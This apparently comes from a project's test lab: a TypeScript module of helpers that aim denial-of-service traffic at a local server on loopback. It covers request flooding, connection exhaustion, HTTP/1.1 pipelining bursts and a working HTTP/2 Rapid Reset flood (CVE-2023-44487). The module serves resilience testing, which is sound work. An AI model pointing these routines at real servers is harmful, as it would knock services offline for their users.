/** The building blocks of attacks. Traffic goes to 127.0.0.1 unless a function takes an address, and ends with `stopTraffic`. */
import { setMaxListeners } from "node:events";
import type { RequestOptions } from "node:http";
import { connect, type Socket, type TcpNetConnectOpts } from "node:net";
import { type ConnectionOptions, connect as connectTls } from "node:tls";
import { type HttpResponse, sendRequest } from "#test/support/lab/rig/http.ts";
import { pause } from "#test/support/lab/rig/time.ts";
import { HELLO, headers, httpHeaders, rstStream } from "#test/unit/etcd-api/server/support/frames.ts";

export const HOST = "127.0.0.1";
/** A `newcomer-service` trusts this address as a proxy, because loopback has only one IPv6 address. */
export const PROXY_ADDRESS = "127.255.255.1";
const RECONNECT_MS = 20;

let stoppers: (() => unknown)[] = [];
/**
 * Each attack comes from a different network, so that it does not inherit the rate limit and the time budget that the
 * previous attack used up.
 */
let network = 0;

/**
 * Returns the attacker's address. It is in a different /24 from the ordinary client's, because DNS rate limits apply to
 * networks.
 * @param index Selects one of the attacker's networks, if it has several.
 */
export const getAttackerAddress = (index = 0): string => `127.${network}.${1 + index}.2`;

export function onStop(stop: () => unknown): void {
  stoppers.push(stop);
}

/** Ends all traffic that has started so far. */
export function stopTraffic(): void {
  for (const stop of stoppers) stop();
  stoppers = [];
  network = (network + 1) % 255;
}

function createStopSignal(): AbortSignal {
  const controller = new AbortController();
  setMaxListeners(0, controller.signal);
  onStop(() => controller.abort());
  return controller.signal;
}

export function runEvery(intervalMs: number, work: () => void): void {
  const timer = setInterval(work, intervalMs);
  onStop(() => clearInterval(timer));
}

export function send(options: RequestOptions, body?: string | Buffer): Promise<HttpResponse> {
  const defaults = { localAddress: `127.${network}.0.1`, maxHeaderSize: 1_000_000 };
  return sendRequest(`http://${HOST}`, { ...defaults, ...options }, body);
}

/**
 * Sends a request and returns the response's body.
 * @throws Error unless the status is 2xx.
 */
export async function sendOk(options: RequestOptions, body?: string): Promise<string> {
  const response = await send(options, body);
  if (response.status >= 300) throw new Error(`${options.path}: ${response.status} ${response.body}`);
  return response.body;
}

/** Calls a node's JSON gateway. */
export function postV3(port: number, path: string, body: object): Promise<string> {
  return sendOk({ port, method: "POST", path: `/v3/${path}` }, JSON.stringify(body));
}

/** Sends the same request back to back, whatever the response is. */
export async function repeat(options: RequestOptions, body?: Buffer): Promise<void> {
  const signal = createStopSignal();
  while (!signal.aborted)
    await send({ localAddress: getAttackerAddress(), signal, ...options }, body).catch(() =>
      pause(RECONNECT_MS),
    );
}

/** A separate loopback address for each connection. */
export const getConnectionAddress = (index: number): string => `127.1.${index >> 7}.${1 + (index % 128)}`;

/** A plain port, or a port with TLS and the protocol to negotiate. */
export type Port = number | { readonly tlsPort: number; readonly protocol: "h2" | "http/1.1" };

/** Keeps `count` connections open, and replaces each one that the server closes. */
export function holdConnections(
  to: Port,
  count: number,
  use: (socket: Socket, index: number) => void,
  getLocalAddress = (_index: number): string => getAttackerAddress(),
): void {
  const signal = createStopSignal();
  const port = typeof to === "number" ? to : to.tlsPort;
  const tls = typeof to === "number" ? undefined : { ALPNProtocols: [to.protocol] };
  const open = (index: number): void => {
    if (signal.aborted) return;
    const address = { host: HOST, port, localAddress: getLocalAddress(index), signal };
    const connection = openConnection(address, tls, (socket) => use(socket, index));
    connection.on("close", () => setTimeout(open, RECONNECT_MS, index));
  };
  for (let index = 0; index < count; index++) open(index);
}

/** Calls `use` when the connection is open and has finished its TLS handshake, if any. Returns the TCP socket. */
export function openConnection(
  address: TcpNetConnectOpts,
  tls: ConnectionOptions | undefined,
  use: (socket: Socket) => void,
  onError?: (error: NodeJS.ErrnoException) => void,
): Socket {
  const fail = (error: Error): void => {
    onError?.(error);
    socket.destroy();
  };
  const socket = connect(address, () => {
    if (tls === undefined) return use(socket);
    const secure = connectTls({ ...tls, socket, rejectUnauthorized: false }, () => use(secure));
    secure.on("error", fail);
  });
  return socket.on("error", fail);
}

/** Like `holdConnections`, but sends the same bytes on each connection, and discards what comes back. */
export function sendAndHold(
  to: Port,
  count: number,
  bytes: Buffer | string,
  getLocalAddress?: (index: number) => string,
): void {
  holdConnections(to, count, (socket) => socket.resume().write(bytes), getLocalAddress);
}

/** Sends a request 1,500 times at once. Each connection is replaced when it has its responses. */
export function pipeline(to: Port, route: string, headerLines = ""): void {
  const head = `${route} HTTP/1.1\r\nHost: x\r\n${headerLines}`;
  sendAndHold(to, 50, `${`${head}\r\n`.repeat(29)}${head}Connection: close\r\n\r\n`);
}

/** Opens and resets 20,000 streams a second on each connection (CVE-2023-44487), while the socket takes them. */
export function resetRapidly(to: Port, connections: number): void {
  const request = headers(1, httpHeaders("GET", "/health"), true);
  const pair = Buffer.concat([request, rstStream(1)]);
  holdConnections(to, connections, (socket) => {
    let id = 1;
    const timer = setInterval(() => {
      if (socket.writableNeedDrain) return;
      const batch = Buffer.alloc(200 * pair.length, pair);
      for (let at = 0; at < batch.length; at += pair.length, id += 2) {
        batch.writeUInt32BE(id, at + 5);
        batch.writeUInt32BE(id, at + request.length + 5);
      }
      socket.write(batch);
    }, 10);
    socket.resume().on("close", () => clearInterval(timer));
    socket.write(HELLO);
  });
}
